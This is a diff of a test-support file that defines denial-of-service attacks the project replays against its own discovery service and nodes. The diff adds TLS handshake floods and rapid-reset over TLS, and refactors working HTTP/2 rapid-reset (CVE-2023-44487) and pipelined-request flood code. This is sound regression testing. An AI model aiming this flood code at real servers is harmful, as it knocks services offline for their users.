@@ -1,6 +1,7 @@
 /** Cheap traffic that once ended, stalled or bloated the discovery service or a node. */
 import { createSocket } from "node:dgram";
 import { rmSync } from "node:fs";
+import type { Socket } from "node:net";
 import { join } from "node:path";
 import { encode } from "dns-packet";
 import { block, frame, HELLO, httpHeaders, rstStream, settings } from "#test/wire/grpc/support/frames.ts";
@@ -15,6 +16,7 @@ import {
   HOST,
   hold,
   onStop,
+  overTls,
   pour,
   repeat,
   send,
@@ -44,6 +46,21 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     },
   },
   "service-rapid-reset": { target: "service", start: ({ port }) => resetRapidly(port, 1) },
+  "tls-handshakes": {
+    target: "service",
+    start({ tlsPort }) {
+      hold(tlsPort, 32, (socket) => overTls(socket, "http/1.1", () => socket.destroy()));
+    },
+  },
+  "rapid-reset-over-tls": {
+    target: "service",
+    start: ({ tlsPort }) => hold(tlsPort, 1, (socket) => overTls(socket, "h2", pourResets)),
+  },
+  "pipelined-redirects": {
+    target: "service",
+    start: ({ redirectPort }) =>
+      pipeline(redirectPort, "GET /new HTTP/1.1\r\nHost: x\r\nAccept: text/html\r\n"),
+  },
   "node-rapid-reset": { target: "node", start: ({ port }) => resetRapidly(port, 4) },
   "service-pipelined-metrics": { target: "service", start: ({ port }) => pipelineMetrics(port) },
   "node-pipelined-metrics": { target: "node", start: ({ port }) => pipelineMetrics(port) },
@@ -177,8 +194,12 @@ async function putLargeFolder(port: number): Promise<void> {
   for (let at = 0; at < 20; at++) await putLargeValue(port, String(at));
 }
 
-/** Opens and resets 20,000 streams a second on each connection (CVE-2023-44487). */
 function resetRapidly(port: number, connections: number): void {
+  hold(port, connections, pourResets);
+}
+
+/** Opens and resets 20,000 streams a second (CVE-2023-44487). */
+function pourResets(socket: Socket): void {
   const request = frame(
     FrameType.headers,
     FrameFlag.endHeaders | FrameFlag.endStream,
@@ -186,23 +207,24 @@ function resetRapidly(port: number, connections: number): void {
     block(httpHeaders("GET", "/health")),
   );
   const pair = Buffer.concat([request, rstStream(1)]);
-  hold(port, connections, (socket) => {
-    let id = 1;
-    socket.write(HELLO);
-    pour(socket, 10, () => {
-      const batch = Buffer.alloc(200 * pair.length, pair);
-      for (let at = 0; at < batch.length; at += pair.length, id += 2) {
-        batch.writeUInt32BE(id, at + 5);
-        batch.writeUInt32BE(id, at + request.length + 5);
-      }
-      return batch;
-    });
+  let id = 1;
+  socket.write(HELLO);
+  pour(socket, 10, () => {
+    const batch = Buffer.alloc(200 * pair.length, pair);
+    for (let at = 0; at < batch.length; at += pair.length, id += 2) {
+      batch.writeUInt32BE(id, at + 5);
+      batch.writeUInt32BE(id, at + request.length + 5);
+    }
+    return batch;
   });
 }
 
-/** Asks for the metrics 1,500 times at once, with 51 KB. Each connection is replaced when it has its responses. */
 function pipelineMetrics(port: number): void {
-  const request = "GET /metrics HTTP/1.1\r\nHost: x\r\n";
+  pipeline(port, "GET /metrics HTTP/1.1\r\nHost: x\r\n");
+}
+
+/** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
+function pipeline(port: number, request: string): void {
   const requests = `${`${request}\r\n`.repeat(29)}${request}Connection: close\r\n\r\n`;
   hold(port, 50, (socket) => socket.resume().write(requests));
 }
